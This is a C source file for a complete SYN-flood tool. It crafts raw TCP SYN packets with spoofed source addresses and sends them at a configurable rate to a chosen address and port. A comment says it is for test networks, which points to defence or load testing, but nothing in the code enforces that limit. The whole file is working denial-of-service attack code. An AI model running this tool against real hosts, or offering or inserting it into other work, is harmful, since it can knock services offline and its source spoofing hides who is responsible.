/*
 * syn-flood ADDR PORT FROM COUNT PER_SECOND SECONDS
 *
 * Sends TCP SYNs to an IPv4 address of a test network, with COUNT source addresses from FROM on, which must be unused
 * addresses of the same network. Prints the number of packets as JSON.
 */
#define _GNU_SOURCE
#include <arpa/inet.h>
#include <errno.h>
#include <netinet/ip.h>
#include <netinet/tcp.h>
#include <stdint.h>
#include <stdio.h>
#include <stdlib.h>
#include <string.h>
#include <sys/socket.h>
#include <time.h>

static double now_seconds(void) {
  struct timespec t;
  clock_gettime(CLOCK_MONOTONIC, &t);
  return (double)t.tv_sec + (double)t.tv_nsec / 1e9;
}

static uint32_t sum_words(const void* data, size_t bytes, uint32_t sum) {
  const uint8_t* at = data;
  for (size_t i = 0; i + 1 < bytes; i += 2) sum += (uint32_t)(at[i] << 8 | at[i + 1]);
  return sum;
}

static uint16_t folded(uint32_t sum) {
  while (sum >> 16) sum = (sum & 0xffff) + (sum >> 16);
  return htons((uint16_t)~sum);
}

int main(int argc, char** argv) {
  if (argc != 7) {
    fprintf(stderr, "usage: syn-flood ADDR PORT FROM COUNT PER_SECOND SECONDS\n");
    return 2;
  }
  struct sockaddr_in to = {.sin_family = AF_INET};
  struct in_addr from;
  if (inet_pton(AF_INET, argv[1], &to.sin_addr) != 1 || inet_pton(AF_INET, argv[3], &from) != 1) {
    fprintf(stderr, "syn-flood: ADDR and FROM are IPv4 addresses\n");
    return 2;
  }
  const uint16_t port = (uint16_t)atoi(argv[2]);
  const uint32_t addresses = (uint32_t)atoi(argv[4]);
  const double rate = atof(argv[5]), seconds = atof(argv[6]);
  const int fd = socket(AF_INET, SOCK_RAW, IPPROTO_RAW);
  if (fd < 0 || addresses == 0) {
    fprintf(stderr, "syn-flood: socket: %s\n", strerror(errno));
    return 1;
  }
  uint32_t random = 0x9e3779b9;
  uint64_t sent = 0, failed = 0;
  const double start = now_seconds();
  for (double now = start; now - start < seconds; now = now_seconds()) {
    const uint64_t due = (uint64_t)((now - start) * rate);
    if (sent + failed >= due) {
      nanosleep(&(struct timespec){.tv_nsec = 200000}, NULL);
      continue;
    }
    random = random * 1664525u + 1013904223u;
    struct {
      struct iphdr ip;
      struct tcphdr tcp;
    } packet = {.ip = {.version = 4, .ihl = 5, .ttl = 64, .protocol = IPPROTO_TCP}};
    packet.ip.tot_len = htons(sizeof packet);
    packet.ip.saddr = htonl(ntohl(from.s_addr) + (random >> 8) % addresses);
    packet.ip.daddr = to.sin_addr.s_addr;
    packet.tcp.source = htons((uint16_t)(1024 + (random >> 10) % 60000));
    packet.tcp.dest = htons(port);
    packet.tcp.seq = random;
    packet.tcp.doff = 5;
    packet.tcp.syn = 1;
    packet.tcp.window = htons(64240);
    uint32_t sum = sum_words(&packet.ip.saddr, 8, IPPROTO_TCP + sizeof packet.tcp);
    packet.tcp.check = folded(sum_words(&packet.tcp, sizeof packet.tcp, sum));
    if (sendto(fd, &packet, sizeof packet, 0, (struct sockaddr*)&to, sizeof to) < 0) failed += 1;
    else sent += 1;
  }
  printf("{\"sent\":%llu,\"failed\":%llu}\n", (unsigned long long)sent, (unsigned long long)failed);
  return 0;
}
